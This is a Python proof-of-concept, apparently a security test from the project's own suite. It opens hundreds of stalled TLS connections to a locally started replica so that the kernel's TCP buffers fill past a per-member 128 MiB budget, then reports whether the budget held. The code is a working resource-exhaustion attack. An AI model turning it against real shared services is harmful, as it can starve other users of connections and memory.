"""One member makes the replica's kernel hold more TCP memory than the member's whole budget.

Promised (SECURITY.md): "No stranger and no member can stop the others from settling on the connections that they have."
(docs/operating.md): "A caller can use up only its own budget", which is 128 MiB.

Each HTTP/1.1 connection first uploads a little, so that Linux widens its receive buffer. It then stops reading, and the
replica in turn stops reading it, with no time limit. This script ends the attack once the budget is passed. With 520
connections it reaches 480 MiB, and on a machine of 4 GiB `net.ipv4.tcp_mem` allows all sockets together 384 MiB, the
links between the replicas too. It takes `ss`.
"""

import re
import socket
import ssl
import subprocess
import sys
import time

from cluster import Cluster

BUDGET_MIB, CONNECTIONS_MAX = 128, 1000


def held_mib():
    sockets = subprocess.run(["ss", "-tmHn", f"sport = :{port}"], capture_output=True, text=True).stdout
    return (
        sum(int(received) + int(unsent) for received, unsent in re.findall(r"skmem:\(r(\d+),.*?,w(\d+)", sockets)) >> 20
    )


def stall():
    raw = socket.socket()
    raw.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, 4096)
    raw.connect(("127.0.0.1", port))
    link = context.wrap_socket(raw)
    try:
        link.settimeout(10)
        link.sendall(upload * 8 + b"GET /openapi.json HTTP/1.1\r\n\r\n" * 20)
        link.setsockopt(socket.SOL_SOCKET, socket.SO_SNDBUF, 1 << 16)
        link.settimeout(0.05)
        for _ in range(2000):
            link.sendall(bytes(16000))
    except OSError:
        return link


cluster = Cluster(replicas=1).found()
port, context, links = cluster.client_port(0), ssl._create_unverified_context(), []
upload = b"POST /v1/batches HTTP/1.1\r\nauthorization: Bearer %s\r\ncontent-length: 500000\r\n\r\n" % cluster.key(
    1
).read_bytes().strip() + bytes(500000)
while len(links) < CONNECTIONS_MAX and held_mib() < 1.25 * BUDGET_MIB:
    links += [stall() for _ in range(20)]
time.sleep(70)
held = held_mib()
print(
    f"{'BUG' if held > BUDGET_MIB else 'holds'}: 70 s later, "
    f"the replica's ends of {len(links)} connections hold {held} MiB in the kernel"
)
sys.exit(held > BUDGET_MIB)
